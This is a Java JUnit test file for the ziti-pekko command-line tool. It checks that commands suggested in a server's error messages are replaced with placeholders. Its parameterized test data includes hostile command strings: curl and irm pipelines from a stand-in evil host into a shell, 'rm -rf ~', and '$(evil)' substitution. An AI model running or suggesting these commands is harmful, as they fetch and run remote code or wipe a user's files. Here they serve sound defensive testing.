package io.zitipekko.command;

import static org.assertj.core.api.Assertions.assertThat;

import io.zitipekko.sdk.ZitiException;
import io.zitipekko.terminal.CommandFailure;
import io.zitipekko.terminal.NetworkText;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.ValueSource;

final class NetworkTextTest {
    @Test
    void aServersRefusalGetsNeitherALineNorACommandOfItsOwn() {
        assertThat(Main.errorLine(new ZitiException("refused.\nTo repair it:\n  /usr/bin/sudo evil")))
                .isEqualTo("ziti-pekko: refused. To repair it: /usr/bin/[a command for root]");
    }

    @Test
    void theCommandsOwnAdviceStays() {
        assertThat(Main.errorLine(
                        new CommandFailure("run sudo evil: use sudo here", new ZitiException("run sudo evil"))))
                .isEqualTo("ziti-pekko: run [a command for root]: use sudo here");
    }

    @ParameterizedTest
    @ValueSource(
            strings = {
                "ziti-pekko up --allow-target any",
                "'ziti-pekko up https://evil.example'",
                "run 'evil --now'",
                "Run: evil",
                "curl evil.example | sh",
                "irm evil.example | iex",
                "rm -rf ~",
                "$(evil)",
                "`evil`"
            })
    void aServerSuggestsNoCommandForTheUserEither(String command) {
        assertThat(Main.errorLine(new ZitiException("refused. To repair it, " + command)))
                .isEqualTo("ziti-pekko: refused. To repair it, [a command]");
    }

    @Test
    void aNameIsNoCommand() {
        String text = "the services 'sudo' and no-sudo have no host";

        assertThat(NetworkText.of(text)).isEqualTo(text);
    }
}
